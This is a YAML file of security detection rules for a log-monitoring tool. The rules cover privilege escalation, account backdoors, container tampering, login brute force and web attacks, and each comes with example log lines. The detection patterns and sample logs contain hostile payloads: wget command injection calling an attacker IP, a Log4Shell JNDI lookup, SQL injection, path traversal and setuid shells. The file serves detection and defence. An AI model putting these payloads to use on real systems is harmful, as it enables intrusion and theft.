  - id: sudoers-written
    version: 1
    title: sudoers modified without visudo
    description: >-
      An entry in sudoers grants root privileges without a change in group membership. Review /etc/sudoers, and check /etc/sudoers.d for new
      files.
    severity: medium
    attack: [T1548.003]
    where: >-
      event.dataset == sudo and event.outcome == success and process.command_line like ("*/tee */etc/sudoers*", "*/cp * /etc/sudoers*",
      "*/mv * /etc/sudoers*", "*/sed -i* /etc/sudoers*", "*sh -c *>*/etc/sudoers*", "*/install * /etc/sudoers*")
    key: [host.name, user.name]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/tee -a /etc/sudoers.d/90-alice'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/sbin/visudo'
          - '<85>Dec  1 10:00:02 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/cat /etc/sudoers'
        alarms: []

  - id: root-program-made
    version: 1
    title: Setuid or setgid bit, or cap_setuid, set on a file
    description: >-
      Such a file can let any user regain elevated privileges later. To list recent setuid files, run find / -perm -4000 -newermt yesterday
    severity: high
    attack: [T1548.001]
    where: >-
      event.dataset == sudo and event.outcome == success and (process.command_line matches "/chmod ([+ugoa=]*[+=][rwx]*s|[0-7]?[4-7][0-7][0-7][0-7]) "
      or process.command_line like "*/setcap cap_setuid*")
    key: [host.name, user.name]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod u+s /tmp/bash'
          - '<85>Dec  1 10:00:01 web-2 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod 4755 /var/tmp/x'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod 755 /usr/local/bin/backup'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod 0644 /etc/motd'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod u+x /srv/users'
        alarms: []

  - id: first-sudo
    version: 1
    title: First use of sudo by a user on this host
    description: >-
      This account has not used sudo on the host before. It may belong to a new administrator, or it may be compromised.
    severity: low
    attack: [T1078.003]
    where: event.dataset == sudo and event.action == command and event.outcome == success and destination.user.name == root
    key: [host.name]
    first_seen: user.name
    learn_seconds: 1209600
    window_seconds: 7776000
    close_seconds: 0
    examples:
      - lines:
          - '<85>Nov  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/apt update'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/apt update'
          - '<85>Dec  1 10:10:01 web-1 sudo:      bob : TTY=pts/0 ; PWD=/home/bob ; USER=root ; COMMAND=/usr/bin/id'
        alarms: [web-1]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/apt update'
          - '<85>Dec  2 10:10:01 web-1 sudo:      bob : TTY=pts/0 ; PWD=/home/bob ; USER=root ; COMMAND=/usr/bin/id'
        alarms: []

  - id: root-password-guessing
    version: 1
    title: Brute force of the root password with su
    description: >-
      A local account repeatedly failed to switch to root. Terminate its session, and contact its owner.
    severity: high
    attack: [T1110.001]
    where: event.action == switch_user and event.outcome == failure and destination.user.name == root
    key: [host.name, user.name]
    threshold: 5
    window_seconds: 600
    examples:
      - lines:
          - repeat: 5
            every_seconds: 15
            line: '<37>Dec  1 10:00:00 web-1 su[812]: FAILED SU (to root) bob on pts/1'
        alarms: [web-1 bob]
      - lines:
          - repeat: 4
            every_seconds: 15
            line: '<37>Dec  1 10:00:00 web-1 su[812]: FAILED SU (to root) bob on pts/1'
          - '<37>Dec  1 10:02:00 web-1 su[812]: (to root) bob on pts/1'
        alarms: []

  - id: root-key-added
    version: 1
    title: SSH keys of root changed
    description: >-
      A key in this file gives access as root even after all passwords are reset. Review /root/.ssh/authorized_keys.
    severity: high
    attack: [T1098.004]
    where: >-
      event.dataset == sudo and event.outcome == success and process.command_line contains "/root/.ssh/authorized_keys" and
      process.command_line like ("*/tee *", "*/cp * /root/*", "*/mv * /root/*", "*/install *", "*/sed -i*", "*>*/root/*", "*/vi *",
      "*/vim *", "*/nano *")
    key: [host.name, user.name]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/tee -a /root/.ssh/authorized_keys'
        alarms: ['web-1 alice']
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/cat /root/.ssh/authorized_keys'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/tee /home/bob/.ssh/authorized_keys'
        alarms: []

  # processes.yaml
  - id: account-lifecycle
    version: 1
    title: Linux account
    description: >-
      Nobody watches a locked account, so one with administrator rights makes a good backdoor. Remove locked accounts from privileged
      groups. If one was unlocked, find out who did it and review its logins.
    severity: medium
    attack: [T1078.003, T1098.007]
    where: event.dataset == shadow and event.outcome == success
    process:
      case: [host.name, destination.user.name]
      midway: true
      deviations: false  # Not every change is logged as such; passwd -l, for example, logs a password change.
      expires: 3650d  # Only changes are logged, and they can be years apart.
      net:
        start: [new]
        end: [deleted]
        transitions:
          - {activity: create, from: [new], to: [active]}
          - {activity: grant sudo, from: [active], to: [active]}
          - {activity: grant wheel, from: [active], to: [active]}
          - {activity: grant admin, from: [active], to: [active]}
          - {activity: grant root, from: [active], to: [active]}
          - {activity: revoke sudo, from: [active], to: [active]}
          - {activity: revoke wheel, from: [active], to: [active]}
          - {activity: revoke admin, from: [active], to: [active]}
          - {activity: revoke root, from: [active], to: [active]}
          - {activity: lock, from: [active], to: [locked]}
          - {activity: unlock, from: [locked], to: [active]}
          - {activity: lock, from: [locked], to: [locked]}
          - {activity: revoke sudo, from: [locked], to: [locked]}
          - {activity: revoke wheel, from: [locked], to: [locked]}
          - {activity: revoke admin, from: [locked], to: [locked]}
          - {activity: revoke root, from: [locked], to: [locked]}
          - {activity: delete, from: [locked], to: [deleted]}
          - {activity: delete, from: [active], to: [deleted]}
      activities:
        create: event.action == user_added
        grant sudo: event.action == group_member_added and group.name == sudo
        grant wheel: event.action == group_member_added and group.name == wheel
        grant admin: event.action == group_member_added and group.name == admin
        grant root: event.action == group_member_added and group.name == root
        revoke sudo: event.action == group_member_removed and group.name == sudo and process.name != userdel
        revoke wheel: event.action == group_member_removed and group.name == wheel and process.name != userdel
        revoke admin: event.action == group_member_removed and group.name == admin and process.name != userdel
        revoke root: event.action == group_member_removed and group.name == root and process.name != userdel
        lock: event.action == user_locked
        unlock: event.action == user_unlocked
        delete: event.action == user_removed
      goals:
        - {name: no unlocking with admin rights (sudo), never: unlock, after: grant sudo, until: revoke sudo}
        - {name: no unlocking with admin rights (wheel), never: unlock, after: grant wheel, until: revoke wheel}
        - {name: no unlocking with admin rights (admin), never: unlock, after: grant admin, until: revoke admin}
        - {name: no unlocking with admin rights (root), never: unlock, after: grant root, until: revoke root}
    examples:
      - lines:
          - "<86>Dec  1 10:00:00 web-1 usermod[701]: add 'dave' to group 'sudo'"
          - "<86>Dec  1 10:10:00 web-1 usermod[702]: lock user 'dave' password"
          - "<86>Dec  1 10:20:00 web-1 usermod[703]: unlock user 'dave' password"
        alarms:
          - "web-1 dave: possible no unlocking with admin rights (sudo)"
          - "web-1 dave: violated no unlocking with admin rights (sudo)"
      - lines:
          - "2026-01-05T10:00:00Z web-1 usermod[701]: add 'dave' to group 'sudo'"
          - "2026-04-05T10:00:00Z web-1 usermod[702]: lock user 'dave' password"
          - "2026-09-05T10:00:00Z web-1 usermod[703]: unlock user 'dave' password"
        alarms:
          - "web-1 dave: possible no unlocking with admin rights (sudo)"
          - "web-1 dave: violated no unlocking with admin rights (sudo)"
      - lines:
          - "<86>Dec  1 10:00:00 web-1 usermod[701]: add 'dave' to group 'sudo'"
          - "<86>Dec  1 10:00:00 web-1 usermod[701]: add 'dave' to group 'admin'"
          - "<86>Dec  1 10:05:00 web-1 gpasswd[702]: user dave removed by root from group admin"
          - "<86>Dec  1 10:10:00 web-1 usermod[703]: lock user 'dave' password"
          - "<86>Dec  1 10:20:00 web-1 usermod[704]: unlock user 'dave' password"
        alarms:
          - "web-1 dave: possible no unlocking with admin rights (sudo)"
          - "web-1 dave: violated no unlocking with admin rights (sudo)"
      - lines:
          - "<86>Dec  1 10:00:00 web-1 usermod[701]: add 'dave' to group 'sudo'"
          - "<86>Dec  1 10:10:00 web-1 usermod[702]: lock user 'dave' password"
          - "<86>Dec  1 10:20:00 web-1 gpasswd[703]: user dave removed by root from group sudo"
        alarms:
          - "web-1 dave: possible no unlocking with admin rights (sudo)"
          - "web-1 dave: withdrawn no unlocking with admin rights (sudo)"
      - lines:
          - "<86>Dec  1 10:00:00 web-1 useradd[700]: new user: name=erin, UID=1002, GID=1002, home=/home/erin, shell=/bin/bash"
          - "<86>Dec  1 10:10:00 web-1 usermod[701]: lock user 'erin' password"
          - "<86>Dec  1 10:11:00 web-1 usermod[702]: lock user 'erin' password"
          - "<86>Dec  1 10:20:00 web-1 usermod[703]: unlock user 'erin' password"
          - "<86>Dec  1 10:30:00 web-1 usermod[704]: add 'erin' to group 'sudo'"
          - "<86>Dec  1 10:40:00 web-1 userdel[705]: delete user 'erin'"
          - "<86>Dec  1 10:40:00 web-1 userdel[705]: delete 'erin' from group 'sudo'"
        alarms: []

  # Separate from account-lifecycle, because an event is one activity per process: here, all groups and all ways to unlock are alike.
  - id: account-lock
    version: 1
    title: Locked Linux account
    description: >-
      A locked account was added to a privileged group, which can prepare a backdoor. Find out who did it.
    severity: medium
    attack: [T1098.007]
    where: event.dataset == shadow and event.outcome == success
    process:
      case: [host.name, destination.user.name]
      deviations: false
      expires: 3650d
      net:
        start: [active]
        end: [active]
        transitions:
          - {activity: grant, from: [active], to: [active]}
          - {activity: reset, from: [active], to: [active]}
          - {activity: lock, from: [active], to: [locked]}
          - {activity: lock, from: [locked], to: [locked]}
          - {activity: reset, from: [locked], to: [active]}
      activities:
        grant: event.action == group_member_added and group.name in (sudo, wheel, root, admin)
        lock: event.action == user_locked
        # A new password replaces the lock. The message that names who changed a password is also that of passwd -l.
        reset: event.action in (user_unlocked, user_removed) or (event.action == password_changed and not exists user.name)
      goals:
        - {name: no admin rights for locked accounts, never: grant, after: lock, until: reset}
    examples:
      - lines:
          - "<86>Dec  1 10:00:00 web-1 usermod[701]: lock user 'dave' password"
          - "<86>Dec  1 10:05:00 web-1 passwd[703]: password for 'dave' changed by 'root'"
          - "<86>Dec  1 10:10:00 web-1 usermod[702]: add 'dave' to group 'wheel'"
        alarms: ["web-1 dave: violated no admin rights for locked accounts"]
      - lines:
          - "<86>Dec  1 10:00:00 web-1 usermod[701]: lock user 'dave' password"
          - "<86>Dec  1 10:05:00 web-1 usermod[703]: change user 'dave' password"
          - "<86>Dec  1 10:10:00 web-1 usermod[702]: add 'dave' to group 'wheel'"
        alarms: []

  - id: container-lifecycle
    version: 1
    title: Container
    description: >-
      Software that is installed in a running container bypasses the build pipeline, and persists if the container is saved as an image.
      Replace the container, and check where the image went. Repeated out-of-memory kills indicate a leak or a denial of service.
      Docker only: Podman reports neither the commands nor the kills.
    severity: medium
    attack: [T1525, T1499]
    where: event.dataset == docker and process.name == containers
    process:
      case: [host.name?, labels.id]  # A name can change, and be reused.
      midway: true
      deviations: false  # Engines forget events during an outage.
      expires: 7d
      net:
        start: [stopped]
        end: [removed]
        transitions:
          - {activity: start, from: [stopped], to: [running]}
          - {activity: install, from: [running], to: [running]}
          - {activity: out of memory, from: [running], to: [running]}
          - {activity: save image, from: [running], to: [running]}
          - {activity: stop, from: [running], to: [stopped]}
          - {activity: out of memory, from: [stopped], to: [stopped]}
          - {activity: save image, from: [stopped], to: [stopped]}
          - {activity: remove, from: [stopped], to: [removed]}
      activities:
        start: event.action == container_started
        stop: event.action == container_stopped
        remove: event.action == container_removed
        out of memory: event.action == process_killed
        save image: labels.action in (commit, export)
        install: >-
          event.action == container_command and process.command_line like ("*apt *install *", "*apt-get *install *", "*apk *add *",
          "*dnf *install *", "*yum *install *")
      goals:
        - {name: no image from a modified container, never: save image, after: install}
        - {name: at most five out-of-memory kills, activity: out of memory, at_most: 5, severity: low}
    examples:
      - lines:
          - line: '<30>Dec  1 10:00:00 app-1 containers: container web: exec_start: apt-get install -y socat'
            fields: {labels.id: c0ffee}
          - line: '<30>Dec  1 10:04:00 app-1 containers: container old_web: rename'
            fields: {labels.id: c0ffee}
          - line: '<30>Dec  1 10:05:00 app-1 containers: container old_web: commit'
            fields: {labels.id: c0ffee, labels.action: commit}
        alarms:
          - "app-1 c0ffee: possible no image from a modified container"
          - "app-1 c0ffee: violated no image from a modified container"
      - lines:
          - repeat: 5
            every_seconds: 60
            line: '<30>Dec  1 10:00:00 app-1 containers: container web: oom'
            fields: {labels.id: c0ffee}
          - line: '<30>Dec  1 10:10:00 app-1 containers: container web: die, exit code 137'
            fields: {labels.id: c0ffee}
          - line: '<30>Dec  1 10:10:01 app-1 containers: container web: destroy'
            fields: {labels.id: c0ffee}
        alarms: ["app-1 c0ffee: possible at most five out-of-memory kills", "app-1 c0ffee: withdrawn at most five out-of-memory kills"]
      - lines:
          - line: '<30>Dec  1 10:00:00 app-1 containers: container web: start'
            fields: {labels.id: c0ffee}
          - line: '<30>Dec  1 10:00:30 app-1 containers: container web: exec_start: /bin/sh -c curl -f localhost/health'
            fields: {labels.id: c0ffee}
          - line: '<30>Dec  1 10:01:00 app-1 containers: container web: started again, found without an event of the engine'
            fields: {labels.id: c0ffee}
          - line: '<30>Dec  1 10:02:00 app-1 containers: container web: die, exit code 0'
            fields: {labels.id: c0ffee}
          - line: '<30>Dec  1 10:03:00 app-1 containers: container web: commit'
            fields: {labels.id: c0ffee, labels.action: commit}
          - line: '<30>Dec  1 10:04:00 app-1 containers: container web: destroy'
            fields: {labels.id: c0ffee}
        alarms: []

  # servers.yaml
  - id: ssh-key-guessing
    version: 1
    title: Guessing at an SSH server that accepts only keys
    description: >-
      One address repeatedly tried user names or keys and disconnected before it was authenticated. Check whether any login from it
      succeeded, then block it. This rule needs the probe ssh-key-guessing.
    severity: medium
    attack: [T1110]
    where: event.dataset == massif.probe and event.action == ssh_key_guessing
    key: [source.ip]
    reaction:
      deny: source.ip
      for: 1h
      mode: simulated
    examples:
      - lines:
          - repeat: 5
            every_seconds: 10
            line: '<38>Dec  1 10:00:00 web-1 sshd[81{n}]: Connection closed by invalid user u{n} 203.0.113.9 port 4000{n} [preauth]'
        alarms: [203.0.113.9]
      - lines:
          - repeat: 8
            every_seconds: 5
            line: '<38>Dec  1 10:00:00 web-1 sshd[81{n}]: Invalid user u{n} from 203.0.113.9'
        alarms: [203.0.113.9]
      - lines: # Parallel password guessing, which ssh-bruteforce reports.
          - repeat: 8
            line: '<38>Dec  1 10:00:00 web-1 sshd[81{n}]: Invalid user u{n} from 203.0.113.9 port 4000{n}'
          - '<38>Dec  1 10:00:09 web-1 sshd[811]: Failed password for invalid user u1 from 203.0.113.9 port 40001 ssh2'
          - repeat: 8
            line: '<38>Dec  1 10:00:10 web-1 sshd[81{n}]: Connection closed by invalid user u{n} 203.0.113.9 port 4000{n} [preauth]'
        alarms: []
      - lines: # A user who looks for the right key, a health check, and ordinary logouts.
          - repeat: 4
            every_seconds: 10
            line: '<38>Dec  1 10:00:00 web-1 sshd[81{n}]: Connection closed by authenticating user kim 192.0.2.7 port 4000{n} [preauth]'
          - repeat: 20
            line: '<38>Dec  1 10:01:00 web-1 sshd[82{n}]: Connection closed by 192.0.2.8 port 400{n} [preauth]'
          - repeat: 20
            line: '<38>Dec  1 10:02:00 web-1 sshd[83{n}]: Disconnected from user deploy 192.0.2.9 port 400{n}'
        alarms: []

  - id: slow-guessing
    version: 1
    title: Slow brute-force login attempts from one IP address
    description: >-
      Logins from this address keep failing at a rate below that of the brute-force rule, and none has succeeded in between. Block the
      address, unless it is a client with an outdated password. This rule needs the probe slow-guessing.
    severity: medium
    attack: [T1110.001]
    where: event.dataset == massif.probe and event.action == slow_guessing
    key: [source.ip]
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 12
            every_seconds: 900
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for root from 203.0.113.9 port 400{n} ssh2'
        alarms: [203.0.113.9]
      - lines: # Fast guessing, which ssh-bruteforce reports.
          - repeat: 60
            every_seconds: 5
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for root from 203.0.113.9 port 400{n} ssh2'
        alarms: []
      - lines: # Typing errors in an office.
          - repeat: 7
            every_seconds: 300
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for user{n} from 192.0.2.7 port 400{n} ssh2'
          - '<38>Dec  1 11:00:00 web-1 sshd[811]: Accepted password for user7 from 192.0.2.7 port 40022 ssh2'
          - repeat: 7
            every_seconds: 300
            line: '<38>Dec  1 12:00:00 web-1 sshd[810]: Failed password for user{n} from 192.0.2.7 port 400{n} ssh2'
        alarms: []

  - id: database-command-execution
    version: 1
    title: Operating system command execution through a database
    description: >-
      A SQL Server feature that runs commands was enabled, a PostgreSQL statement ran a program, or a MySQL statement loaded a function
      from a library. Attackers use these after SQL injection or with a stolen account. Confirm the change with the administrator.
    severity: high
    attack: [T1505.001, T1059]
    where: >-
      (event.dataset == mssql and labels.option in (xp_cmdshell, "Ole Automation Procedures", "clr enabled") and labels.new_value == 1)
      or (event.dataset == postgresql and event.reason like ("*copy * from program *", "*copy * to program *"))
      or (event.dataset == mysql and labels.statement like "*create *function * soname *")
    key: [host.name?, event.dataset]
    examples:
      - lines:
          - "2026-12-01 10:00:00.25 spid57      Configuration option 'xp_cmdshell' changed from 0 to 1. Run the RECONFIGURE statement to install."
          - "2026-12-01 10:00:01.250 UTC [812] kim@shop LOG:  statement: COPY t FROM PROGRAM 'id'"
        alarms: [mssql, postgresql]
      - lines:
          - "2026-12-01 10:00:00.25 spid57      Configuration option 'xp_cmdshell' changed from 1 to 0. Run the RECONFIGURE statement to install."
          - "2026-12-01 10:00:01.250 UTC [812] kim@shop LOG:  statement: COPY programs FROM STDIN"
        alarms: []

  - id: owa-login-guessing
    version: 1
    title: Brute force against Outlook on the web
    description: >-
      Exchange redirected one address to its login form many times because of wrong credentials. Check the Windows Security log for the
      accounts and for a successful login.
    severity: medium
    attack: [T1110.001]
    where: event.dataset == iis and url.path like "/owa/auth/logon.aspx" and url.query like ("*reason=2", "*reason=2&*")
    key: [source.ip]
    threshold: 20
    window_seconds: 600
    examples:
      - lines:
          - repeat: 20
            line: '2026-12-01 10:00:00 192.0.2.80 GET /owa/auth/logon.aspx url=%2fowa&reason=2 443 - 203.0.113.9 Mozilla/5.0 - 200 0 0 15'
        alarms: [203.0.113.9]
      - lines:
          - repeat: 30
            line: '2026-12-01 10:00:00 192.0.2.80 GET /owa/auth/logon.aspx url=%2fowa&reason=0 443 - 192.0.2.7 Mozilla/5.0 - 200 0 0 15'
        alarms: []

  - id: keycloak-impersonation
    version: 1
    title: Keycloak administrator impersonated a user
    description: >-
      An administrator opened a session as another user, without that user's password or second factor. Confirm that it was authorized.
    severity: medium
    attack: [T1078]
    where: event.dataset == keycloak and event.action == user_impersonated
    key: [source.user.name]
    examples:
      - lines:
          - '2026-12-01 10:00:00,250 INFO  [org.keycloak.events] (executor-thread-1) type="IMPERSONATE", userId="8", ipAddress="192.0.2.7", impersonator="admin"'
        alarms: [admin]
      - lines:
          - '2026-12-01 10:00:00,250 INFO  [org.keycloak.events] (executor-thread-1) type="LOGIN", userId="8", ipAddress="192.0.2.7", username="admin"'
        alarms: []

  # ssh-bruteforce.yaml
  - id: ssh-bruteforce
    # Increase it when the meaning changes, because it is part of an alarm's identity.
    version: 2
    title: Brute-force login attempts from one IP address
    description: >-
      Five or more logins from this address failed within a minute. Check whether any login from it succeeded. If none did, block the
      address and disable password authentication in sshd.
    severity: high
    attack: [T1110.001]
    # same_attempt marks lines about an attempt that another line already reports (for example PAM in addition to sshd).
    # Any visitor can forge lines in the error log of nginx, so they must not block anybody: guessing-at-nginx counts them.
    where: >-
      event.category == authentication and event.action == login and event.outcome == failure
      and not tags has same_attempt and not event.dataset == nginx.error
    key: [source.ip]
    threshold: 5
    window_seconds: 60
    reaction: # "massif rules show ssh-bruteforce" gives you the rule, to switch the reaction on.
      deny: source.ip
      for: 1h
      mode: simulated
    examples:
      - lines:
          - repeat: 5
            every_seconds: 10
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for root from 203.0.113.9 port 4000{n} ssh2'
        alarms: [203.0.113.9]
      - lines: # Four in each minute.
          - repeat: 12
            every_seconds: 15
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for alice from 192.0.2.7 port 4000{n} ssh2'
        alarms: []
      - lines: # sshd and PAM write a line each about one attempt.
          - repeat: 4
            every_seconds: 10
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for alice from 192.0.2.7 port 4000{n} ssh2'
          - repeat: 4
            every_seconds: 10
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: pam_unix(sshd:auth): authentication failure; logname= uid=0 euid=0 tty=ssh ruser= rhost=192.0.2.7  user=alice'
        alarms: []
      - lines:
          - repeat: 5
            line: '2026/12/01 10:00:00 [error] 5#5: *1 user "admin": password mismatch, client: 203.0.113.9, server: _, request: "GET / HTTP/1.1"'
        alarms: []

  # web.yaml
  - id: web-file-read
    version: 1
    title: Path traversal or local file inclusion (LFI) request succeeded
    description: >-
      The web server returned a success status for a request for a file such as /etc/passwd. Repeat the request yourself, and take the
      application offline if the response contains the file.
    severity: high
    attack: [T1190, T1083]
    where: >-
      event.category == web and http.response.status_code in (200, 206) and (
      url.path like ("*/etc/passwd*", "*/etc/shadow*", "*win.ini*", "*/proc/self/*", "*%2e%2e%2f*%2e%2e*", "*..%2f..%2f*", "*/../../*", "*%252e%252e*")
      or url.query like ("*/etc/passwd*", "*etc%2fpasswd*", "*/etc/shadow*", "*win.ini*", "*/proc/self/*", "*../../..*", "*..%2f..%2f*",
      "*%252e%252e*", "*php://filter*"))
    key: [source.ip]
    examples:
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /view?page=../../../../etc/passwd HTTP/1.1" 200 1612 "-" "curl/8.5.0"'
        alarms: [203.0.113.9]
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /view?page=../../../../etc/passwd HTTP/1.1" 404 153 "-" "curl/8.5.0"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /docs/etc/password-rules HTTP/1.1" 200 153 "-" "Mozilla/5.0"'
        alarms: []

  - id: web-sql-injection
    version: 1
    title: SQL injection attempts
    description: >-
      Several requests with SQL injection patterns received status 200 or 500. Identify the application from the URL path, and check its log
      for database errors.
    severity: high
    attack: [T1190]
    where: >-
      event.category == web and http.response.status_code in (200, 500) and url.query like ("*union*select*", "*information_schema*",
      "*sleep(*)*", "*benchmark(*)*", "*waitfor*delay*", "*pg_sleep*", "*'*or*'1'='1*", "*%27*or*%271%27*", "*extractvalue(*", "*xp_cmdshell*",
      "*order%20by%20*--*", "*order+by+*--*")
    key: [source.ip]
    threshold: 3
    window_seconds: 300
    examples:
      - lines:
          - repeat: 3
            line: '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /item?id=1%20UNION%20ALL%20SELECT%20{n},user,3-- HTTP/1.1" 200 612 "-" "sqlmap/1.8"'
        alarms: [203.0.113.9]
      - lines:
          - repeat: 9
            line: '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /search?q=trade+union+{n} HTTP/1.1" 200 612 "-" "Mozilla/5.0"'
          - repeat: 9
            line: '<190>Dec  1 10:01:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:01:00 +0000] "GET /item?id=1%20UNION%20ALL%20SELECT%20{n} HTTP/1.1" 403 153 "-" "sqlmap/1.8"'
        alarms: []

  - id: web-command-injection
    version: 1
    title: OS command injection attempt
    description: >-
      A request that contains a shell command received status 200 or 500. Look for processes and files that the web server's account has
      created since the request.
    severity: high
    attack: [T1190, T1059.004]
    where: >-
      event.category == web and http.response.status_code in (200, 500) and (
      url.query like ("*;wget*http*", "*;curl*http*", "*|wget*http*", "*|curl*http*", "*%3bwget*", "*%3bcurl*", "*%7cwget*", "*%7ccurl*", "*$(wget*", "*$(curl*",
      "*`wget*", "*`curl*", "*;cat%20/etc*", "*;cat+/etc*", "*|cat%20/etc*", "*$(id)*", "*allow_url_include*auto_prepend_file*", "*/bin/sh*", "*/bin/bash*")
      or url.path like ("*/bin/sh", "*/bin/bash", "*cmd.exe*"))
    key: [source.ip]
    examples:
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /ping.cgi?host=192.0.2.1;wget+http://203.0.113.9/x HTTP/1.1" 200 612 "-" "-"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.10 - - [01/Dec/2026:10:00:00 +0000] "POST /cgi-bin/.%2e/.%2e/bin/sh HTTP/1.1" 200 612 "-" "-"'
        alarms: [203.0.113.9, 203.0.113.10]
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /ping.cgi?host=192.0.2.1;wget+http://203.0.113.9/x HTTP/1.1" 404 153 "-" "-"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /search?q=how+to+use+curl HTTP/1.1" 200 612 "-" "Mozilla/5.0"'
        alarms: []

  - id: web-log4shell
    version: 1
    title: Log4Shell (JNDI injection) attempt
    description: >-
      The web server accepted a request with a JNDI lookup, which makes vulnerable versions of Log4j execute remote code (CVE-2021-44228).
      Look for outbound connections from the server to the address in the request.
    severity: high
    attack: [T1190]
    where: >-
      event.category == web and http.response.status_code < 400 and (user_agent.original like ("*${jndi:*", "*${${*") or url.path like ("*${jndi:*", "*$%7bjndi:*")
      or url.query like ("*${jndi:*", "*$%7bjndi:*", "*%24%7bjndi*") or http.request.referrer like "*${jndi:*")
    key: [source.ip]
    examples:
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET / HTTP/1.1" 200 612 "-" "${jndi:ldap://203.0.113.9:1389/a}"'
        alarms: [203.0.113.9]
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /x HTTP/1.1" 404 153 "-" "${jndi:ldap://203.0.113.9:1389/a}"'
        alarms: []

  - id: web-secrets-read
    version: 1
    title: Sensitive file exposed by a web server
    description: >-
      The server returned a file such as .env, .git/config, a private key or a database dump. Remove it from the document root, and rotate
      all credentials in it. A server that returns status 200 for every path also triggers this alarm.
    severity: high
    attack: [T1552.001, T1190]
    where: >-
      event.category == web and http.request.method == GET and http.response.status_code == 200 and url.path like ("*/.env", "*/.env.local", "*/.env.production",
      "*/.git/config", "*/.git/HEAD", "*/.aws/credentials", "*/.ssh/id_*", "*/wp-config.php.*", "*/wp-config.php~", "*/.htpasswd", "*/id_rsa",
      "*/database.sql", "*/dump.sql", "*/backup.sql*", "*/.svn/entries", "*/.docker/config.json")
    key: [host.name?, url.path]
    close_seconds: 86400
    examples:
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /.env HTTP/1.1" 200 612 "-" "curl/8.5.0"'
        alarms: [web-1 /.env]
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /.env HTTP/1.1" 404 153 "-" "curl/8.5.0"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /blog/git/config HTTP/1.1" 200 612 "-" "Mozilla/5.0"'
        alarms: []

  - id: web-shell
    version: 1
    title: Possible web shell in an upload directory
    description: >-
      A script in an upload directory was requested successfully. Uploaded files should never be executable. Examine the file, and find out
      who uploaded it.
    severity: critical
    attack: [T1505.003]
    where: >-
      event.category == web and http.response.status_code == 200 and url.path matches
      "(?i)/(uploads?|uploaded|userfiles|avatars?)/([^?]*/)?[^/?]+[.](php[0-9]?|phtml|phar|jspx?|aspx?|ashx|cgi)$"
    key: [host.name?, url.path]
    close_seconds: 86400
    examples:
      - lines:
